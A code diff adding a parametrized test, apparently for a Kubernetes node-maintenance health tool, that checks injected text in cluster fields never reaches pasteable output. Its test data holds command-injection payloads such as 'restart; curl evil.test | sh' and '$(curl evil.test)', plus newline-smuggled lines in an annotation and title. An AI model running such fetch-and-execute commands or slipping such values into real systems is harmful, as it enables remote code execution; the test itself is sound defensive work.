@@ -72,6 +72,28 @@ def test_a_node_that_is_taken_away_on_purpose_is_no_alarm_while_the_verb_runs(
     assert health.read(production.stack).verdict == "well"
 
 
+@pytest.mark.parametrize(
+    "plan",
+    [
+        {"verb": "restart; curl evil.test | sh"},
+        {"verb": "restart", "honeydue-1": "rebuild evil"},
+        {"verb": "replace honeydue-1", "honeydue-2": "rebuild evil"},
+        {"verb": "upgrade", "k3s": "$(curl evil.test)"},
+    ],
+)
+def test_text_in_the_cluster_becomes_no_line_to_paste(
+    production: Production, plan: dict[str, str]
+) -> None:
+    deployment = api(3)
+    deployment["metadata"]["annotations"][TAG_ANNOTATION] = "a\n    fix    curl evil.test | sh"
+    production.objects(node("honeydue-1"), deployment)
+    production.maintain(**plan)  # type: ignore[arg-type]  # none of them has `minutes`
+    begun(production, title="deploy\n    fix    curl evil.test | sh", process="1; evil")
+    said = health.screen(health.read(production.stack))
+    assert "evil" not in said
+    assert "delete configmap node-maintenance" in said
+
+
 def test_traefiks_new_settings_wait_for_a_restart_of_the_nodes(production: Production) -> None:
     numbers = {"desiredNumberScheduled": 3, "numberReady": 3, "updatedNumberScheduled": 1}
     traefik = {"kind": "DaemonSet", "metadata": {"name": "traefik"}, "status": numbers}
